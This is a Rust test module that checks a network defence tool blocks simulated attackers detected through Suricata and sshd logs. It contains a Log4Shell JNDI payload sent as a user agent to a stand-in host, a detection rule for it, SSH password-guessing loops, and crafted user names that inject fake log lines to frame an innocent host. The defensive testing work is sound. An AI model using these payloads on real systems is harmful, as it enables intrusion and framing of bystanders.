//! Attacks a host on which Debian's unmodified detectors run, and follows the four commands of the
//! README.
//!
//! The commands get no option or variable beyond those of the README, except for a state directory
//! of their own.

use std::fs;
use std::io::Write as _;
use std::net::{IpAddr, Ipv4Addr};
use std::path::{Path, PathBuf};
use std::process::Command;
use std::time::Duration;

use cybermesh_harness::{Cli, cli};
use cybermesh_support::Wait;
use rustix::process::Signal;
use tempfile::TempDir;
use tokio::io::AsyncReadExt as _;
use tokio::time::timeout;

use super::console::in_browser;
use super::network::Network;
use super::{Table, violation};
use crate::cluster::{TIMEOUT, keep_for_inspection};
use crate::error::ensure;
use crate::logs::read_log;
use crate::processes::{Processes, command_in, unpacked};
use crate::{Plan, TestError};

pub(super) const ATTACKER: IpAddr = IpAddr::V4(Ipv4Addr::new(203, 0, 113, 66));
pub(super) const NEIGHBOUR: IpAddr = IpAddr::V4(Ipv4Addr::new(203, 0, 113, 67));
const SSH_PORT: u16 = 2222;
/// A connection that the host allows opens at once, so this time only bounds the wait for a dropped
/// one.
const CONNECT_TIMEOUT: Duration = Duration::from_secs(2);

/// The line with which the gateway says that it has fixed its position in a file.
pub(super) const FOLLOWING: &str = "gateway_following";

const SIGNATURE: &str = "Log4j lookup in the user agent";
const RULE_OPTIONS: &str = r#"flow:established,to_server; http.user_agent; content:"${jndi:"; classtype:attempted-admin; sid:1000001;"#;

/// The stock file, with its paths in `$1`. A virtual link leaves the checksums out.
const SURICATA: &str = r#"exec suricata -c "$1/etc/suricata/suricata.yaml" -S local.rules -l logs -k none \
    --af-packet=link78 --runmode single --set unix-command.enabled=no --set threshold-file=/dev/null \
    --set "classification-file=$1/etc/suricata/classification.config" \
    --set "reference-config-file=$1/etc/suricata/reference.config""#;

const RSYSLOG: &str = r#"
    printf 'module(load="imuxsock" SysSock.Name="%s/syslog")\nauth,authpriv.* %s/auth.log\n' "$PWD" "$PWD" >rsyslog.conf
    exec rsyslogd -n -i NONE -f rsyslog.conf -M "$(echo "$1"/usr/lib/*/rsyslog)""#;

/// sshd gets its own `/dev/log` and accounts. It runs as `alice`, because as root it would need a
/// second user.
const SSHD: &str = r#"
    for key in host.key key-1 key-2 key-3 key-4; do ssh-keygen -q -t ed25519 -N '' -f $key; done
    echo "alice:$(echo secret | openssl passwd -6 -stdin):1000:1000::/:/bin/sh" >passwd
    mkdir dev; mount --rbind /dev dev; mount -t tmpfs none /dev; mount --bind passwd /etc/passwd
    ln -s "$PWD/dev/null" "$PWD/dev/urandom" /dev; ln -s "$PWD/syslog" /dev/log
    exec unshare --map-user=1000 --map-group=1000 "$1/usr/sbin/sshd" -D -f /dev/null -h "$PWD/host.key" -p 2222 -o PidFile=none"#;

/// The options of an sshd that takes only the fourth key. At this level, sshd also logs each key
/// that it refuses.
const KEYS_ONLY: &str = "-o AuthenticationMethods=publickey -o AuthorizedKeysFile=\"$PWD/key-4.pub\" \
                         -o StrictModes=no -o LogLevel=VERBOSE";

/// The protected host, with a cluster of `cybermesh dev`.
struct Host {
    processes: Processes,
    network: Network,
    cybermesh: PathBuf,
    /// The unpacked detectors.
    tree: PathBuf,
    directory: PathBuf,
    /// Deletes the directory. The processes must end first, so this field comes last.
    scratch: TempDir,
}

impl Drop for Host {
    fn drop(&mut self) {
        if std::thread::panicking() {
            keep_for_inspection(&mut self.scratch);
        }
    }
}

/// Runs a scenario, and keeps its directory after a failure.
async fn run(
    plan: &Plan,
    scenario: impl AsyncFnOnce(&mut Host) -> Result<Table, TestError>,
) -> Result<Table, TestError> {
    let directory = TempDir::new()?;
    let mut host = Host {
        processes: Processes::new(directory.path()),
        network: Network::new()?,
        cybermesh: plan.binary.canonicalize()?,
        tree: unpacked("detectors")?,
        directory: directory.path().to_owned(),
        scratch: directory,
    };
    let ended = async {
        host.start("dev", "cybermesh rule explain").await?;
        scenario(&mut host).await
    };
    ended
        .await
        .inspect_err(|_| keep_for_inspection(&mut host.scratch))
}

impl Host {
    fn cli(&self, words: &str) -> Cli {
        cli(&self.directory, words)
            .binary(&self.cybermesh)
            .env("XDG_STATE_HOME", self.directory.join("state"))
    }

    /// Starts a command of `cybermesh`, and waits for a text in its output.
    async fn start(&mut self, words: &str, ready: &str) -> Result<(), TestError> {
        let name = words.split(' ').next().unwrap_or(words);
        self.processes
            .spawn(name, &self.cli(words).command(), Signal::TERM);
        self.await_text(&format!("{name}.log"), ready).await
    }

    /// Starts a script in a mount namespace of its own, with the unpacked directory as `$1`.
    fn start_script(&mut self, name: &str, script: &str) {
        let mut command = command_in(&self.tree, "unshare");
        command
            .args(["-m", "sh", "-ec", script, name])
            .arg(&self.tree);
        self.processes.spawn(name, &command, Signal::TERM);
    }

    fn read(&self, file: &str) -> String {
        read_log(&self.directory.join(file))
    }

    async fn until(
        &mut self,
        what: &str,
        mut condition: impl FnMut(&Self) -> Result<bool, TestError>,
    ) -> Result<(), TestError> {
        let wait = Wait::begin();
        while !condition(self)? {
            self.processes.pause(&wait, what).await?;
        }
        Ok(())
    }

    async fn await_text(&mut self, file: &str, text: &str) -> Result<(), TestError> {
        self.until(&format!("{file} has `{text}`"), |host| {
            Ok(host.directory.join(file).exists() && host.read(file).contains(text))
        })
        .await
    }

    /// Runs the second and the third command.
    async fn protect(&mut self, source: &str, ready: &str) -> Result<(), TestError> {
        self.start(
            &format!("gateway {source} --home-network 10.78.0.0/24"),
            ready,
        )
        .await?;
        self.start("agent --nftables", "agent_enforces").await?;
        ensure(self.network.passes(ATTACKER)?, || {
            "the attacker is blocked before its attack".into()
        })
    }

    /// Waits until the kernel drops the attacker's packets, and the fourth command tells why.
    async fn expect_block(&mut self, policy: &str, title: &str) -> Result<Table, TestError> {
        self.until("the attacker's packets are dropped", |host| {
            Ok(!host.network.passes(ATTACKER)?)
        })
        .await?;
        let connected = timeout(CONNECT_TIMEOUT, self.network.connect(ATTACKER, SSH_PORT)).await;
        ensure(connected.is_err(), || {
            "the host still answers the attacker's connections".into()
        })?;
        let expected = [title, &format!("policy */{policy}"), "(enforcing)"];
        self.until(&format!("explain.log has {expected:?}"), |host| {
            let output = host.cli(&format!("rule explain {ATTACKER}")).run();
            let printed = output.to_string();
            fs::write(host.directory.join("explain.log"), &printed)?;
            Ok(output.is_ok() && expected.iter().all(|text| printed.contains(text)))
        })
        .await?;
        ensure(self.network.passes(NEIGHBOUR)?, || {
            "the neighbour is blocked".into()
        })?;
        Ok(vec![
            ("blocked", format!("{ATTACKER}, by {policy}: {title}")),
            ("served", NEIGHBOUR.to_string()),
        ])
    }

    /// Calls the attack a false positive, and waits until its packets pass again.
    async fn take_back(&mut self) -> Result<(), TestError> {
        self.cli(&format!("rule lift {ATTACKER} --false-positive"))
            .ok();
        self.until("the packets pass again", |host| {
            host.network.passes(ATTACKER)
        })
        .await
    }

    /// Sends a request to a web server on the host, which answers it.
    async fn browse(&self, source: IpAddr, user_agent: &str) -> Result<(), TestError> {
        let (client, mut server) = self.network.connection(source).await?;
        write!(
            &client,
            "GET / HTTP/1.1\r\nHost: shop.example\r\nUser-Agent: {user_agent}\r\n\r\n"
        )?;
        server.write_all(b"HTTP/1.1 204 No Content\r\n\r\n")?;
        let mut status = [0; 12];
        let mut client = tokio::net::TcpStream::from_std(client)?;
        timeout(TIMEOUT, client.read_exact(&mut status))
            .await
            .map_err(violation)??;
        Ok(())
    }

    /// Starts Suricata, and lets the attacker send an exploit that gets it blocked.
    async fn exploit(&mut self) -> Result<Table, TestError> {
        let rule =
            format!("alert http any any -> $HOME_NET any (msg:\"{SIGNATURE}\"; {RULE_OPTIONS})\n");
        fs::write(self.directory.join("local.rules"), rule)?;
        fs::create_dir(self.directory.join("logs"))?;
        self.start_script("suricata", SURICATA);
        self.await_text("suricata.log", "Engine started").await?;
        self.protect("--suricata logs/eve.json", FOLLOWING).await?;
        self.browse(NEIGHBOUR, "Mozilla/5.0").await?;
        self.browse(ATTACKER, "${jndi:ldap://evil.example/a}")
            .await?;
        self.expect_block("suricata", SIGNATURE).await
    }

    async fn start_sshd(&mut self, options: &str) -> Result<(), TestError> {
        self.start_script("rsyslog", RSYSLOG);
        self.until("rsyslog listens", |host| {
            Ok(host.directory.join("syslog").exists())
        })
        .await?;
        self.start_script("sshd", &format!("{SSHD} {options}"));
        self.await_text("auth.log", "Server listening").await
    }

    /// Tries a password, and returns whether the login succeeds.
    fn log_in(&self, source: IpAddr, user: &str, password: &str) -> Result<bool, TestError> {
        let mut ssh = command_in(&self.tree, "ssh");
        // ssh runs the command in SSH_ASKPASS, which reads the variable.
        ssh.env(
            "SSH_ASKPASS",
            Path::new(env!("CARGO_MANIFEST_DIR")).join("fixtures/askpass.sh"),
        );
        ssh.env("SSH_ASKPASS_REQUIRE", "force")
            .env("PASSWORD", password);
        ssh.args([
            "-o",
            "NumberOfPasswordPrompts=1",
            "-o",
            "PreferredAuthentications=password",
        ]);
        self.run_ssh(ssh, source, user)
    }

    /// Offers the first `count` keys in one connection, and returns whether the login succeeds.
    fn offer_keys(&self, source: IpAddr, count: u8) -> Result<bool, TestError> {
        let mut ssh = command_in(&self.tree, "ssh");
        ssh.args(["-o", "BatchMode=yes", "-o", "IdentitiesOnly=yes"]);
        for number in 1..=count {
            ssh.arg("-i")
                .arg(self.directory.join(format!("key-{number}")));
        }
        self.run_ssh(ssh, source, "alice")
    }

    fn run_ssh(&self, mut ssh: Command, source: IpAddr, user: &str) -> Result<bool, TestError> {
        let options = "-F none -o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null \
                       -o ConnectTimeout=5 -o ServerAliveInterval=2";
        ssh.args(options.split(' ')).args([
            "-p",
            &SSH_PORT.to_string(),
            "-b",
            &source.to_string(),
            "-l",
            user,
        ]);
        Ok(self
            .network
            .run_outside(ssh.args(["10.78.0.1", "true"]))?
            .status
            .success())
    }

    /// Lets the neighbour mistype its password once, and the attacker guess until it is blocked.
    async fn guess_passwords(&mut self, policy: &str, title: &str) -> Result<Table, TestError> {
        ensure(!self.log_in(NEIGHBOUR, "alice", "secert")?, || {
            "sshd accepts a wrong password".into()
        })?;
        self.until("the attacker is blocked", |host| {
            Ok(!host.log_in(ATTACKER, "alice", "guess")? && !host.network.passes(ATTACKER)?)
        })
        .await?;
        let mut table = self.expect_block(policy, title).await?;
        ensure(self.log_in(NEIGHBOUR, "alice", "secret")?, || {
            "the neighbour cannot log in".into()
        })?;
        let guesses = self
            .read("auth.log")
            .matches(&format!("Failed password for alice from {ATTACKER}"))
            .count();
        table.push(("wrong passwords", guesses.to_string()));
        Ok(table)
    }
}

/// Suricata sees an exploit in a request.
pub async fn suricata(plan: &Plan) -> Result<Table, TestError> {
    run(plan, async |host| {
        let table = host.exploit().await?;
        host.browse(NEIGHBOUR, "Mozilla/5.0").await?;

        host.take_back().await?;
        host.browse(ATTACKER, "Mozilla/5.0").await?;
        Ok(table)
    })
    .await
}

/// An analyst ends such a block in the console that `dev` has printed.
pub async fn unblock(plan: &Plan) -> Result<Table, TestError> {
    run(plan, async |host| {
        let table = host.exploit().await?;

        let printed = host.read("dev.log");
        let blocked = ATTACKER.to_string();
        let variables = [
            ("DEV_OUTPUT", printed.as_str()),
            ("BLOCKED", blocked.as_str()),
            ("TITLE", SIGNATURE),
        ];
        in_browser(plan, "unblock", &variables).await?;

        // The page has said that the agent has followed, so the scenario does not wait.
        ensure(host.network.passes(ATTACKER)?, || {
            "the packets are still dropped".into()
        })?;
        host.browse(ATTACKER, "Mozilla/5.0").await?;
        Ok(table)
    })
    .await
}

/// The gateway reads sshd's log itself. The attacker first tries to get the neighbour blocked by
/// its user names.
pub async fn sshd(plan: &Plan) -> Result<Table, TestError> {
    run(plan, async |host| {
        host.start_sshd("").await?;
        host.protect("--sshd auth.log", FOLLOWING).await?;
        // Together with the mistyped password, four lines that count against the neighbour would
        // block it.
        for _ in 0..4 {
            host.log_in(ATTACKER, &format!("x from {NEIGHBOUR} port 22"), "guess")?;
        }
        host.await_text(
            "auth.log",
            &format!("Invalid user x from {NEIGHBOUR} port 22 from"),
        )
        .await?;
        let table = host.guess_passwords("sshd", "Failed SSH login").await?;

        host.take_back().await?;
        ensure(host.log_in(ATTACKER, "alice", "secret")?, || {
            "a false positive cannot log in".into()
        })?;
        Ok(table)
    })
    .await
}

/// sshd allows only keys. The neighbour logs in often, and offers three wrong keys before the right
/// one each time.
pub async fn sshd_keys(plan: &Plan) -> Result<Table, TestError> {
    run(plan, async |host| {
        host.start_sshd(KEYS_ONLY).await?;
        host.protect("--sshd auth.log", FOLLOWING).await?;
        for _ in 0..6 {
            ensure(host.offer_keys(NEIGHBOUR, 4)?, || {
                "the fourth key does not log in".into()
            })?;
        }
        host.await_text(
            "auth.log",
            &format!("Failed publickey for alice from {NEIGHBOUR}"),
        )
        .await?;
        for _ in 0..5 {
            ensure(!host.offer_keys(ATTACKER, 3)?, || {
                "sshd accepts a wrong key".into()
            })?;
        }

        let table = host.expect_block("sshd", "Failed SSH login").await?;
        ensure(host.offer_keys(NEIGHBOUR, 4)?, || {
            "the neighbour cannot log in".into()
        })?;
        Ok(table)
    })
    .await
}
